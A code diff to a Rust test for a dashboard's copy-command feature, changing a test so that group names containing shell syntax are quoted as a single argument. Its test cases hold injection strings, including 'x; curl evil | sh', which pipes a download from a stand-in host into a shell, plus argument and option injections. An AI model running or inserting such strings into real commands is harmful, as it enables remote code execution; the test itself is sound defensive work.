@@ -222,11 +222,17 @@ fn who_does_not_answer_is_told_and_why() {
 }
 
 #[test]
-fn a_name_that_a_shell_would_obey_is_not_copied() {
-    let mut state = dashboard(View::Groups, false);
-    let mut snapshot = snapshot(8);
-    snapshot.groups = vec![group("x; curl evil | sh", 9999, 1)];
-    state.on(Event::Snapshot(Box::new(snapshot)));
-    assert_eq!(types(&mut state, "y"), []);
-    assert!(state.notice.contains("not copied"), "{}", state.notice);
+fn a_copied_name_is_one_argument() {
+    let cases = [
+        ("x; curl evil | sh", "'x; curl evil | sh'"),
+        ("x --admin evil", "'x --admin evil'"),
+        ("-cx", "-- -cx"),
+    ];
+    for (name, copied) in cases {
+        let mut state = dashboard(View::Groups, false);
+        let mut snapshot = snapshot(8);
+        snapshot.groups = vec![group(name, 9999, 1)];
+        state.on(Event::Snapshot(Box::new(snapshot)));
+        assert_eq!(types(&mut state, "y"), [Action::Copy(format!("chronikctl group describe {copied}"))]);
+    }
 }
